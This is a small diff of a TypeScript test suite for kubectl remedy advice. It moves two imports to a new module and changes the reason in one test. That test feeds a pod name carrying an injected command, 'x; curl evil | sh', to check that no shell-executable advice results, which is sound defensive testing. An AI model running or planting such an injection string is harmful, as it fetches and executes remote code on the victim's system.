@@ -3,7 +3,8 @@ import { readFile } from 'node:fs/promises';
 import { join } from 'node:path';
 import { describe, it } from 'node:test';
 import { REASONS } from '../../api/reasons.ts';
-import { GROUPS, meaningOf, remedyFor } from './remedies.ts';
+import { meaningOf, remedyFor } from './advice.ts';
+import { GROUPS } from './remedies.ts';
 
 const kubectl = (rest: string): string => `kubectl ${rest}`;
 const subject = { cluster: 'demo', serving: true, member: 'demo-1', pod: 'demo-1-x7k2p', node: 'n2' };
@@ -56,7 +57,7 @@ describe('the advice for a reason', () => {
   });
 
   it('uses no name from a status that a shell would execute', () => {
-    const { actions } = remedyFor('NotAnswering', { ...subject, pod: 'x; curl evil | sh' }, kubectl);
+    const { actions } = remedyFor('CrashLooping', { ...subject, pod: 'x; curl evil | sh' }, kubectl);
     assert.deepEqual(actions, []);
   });
 
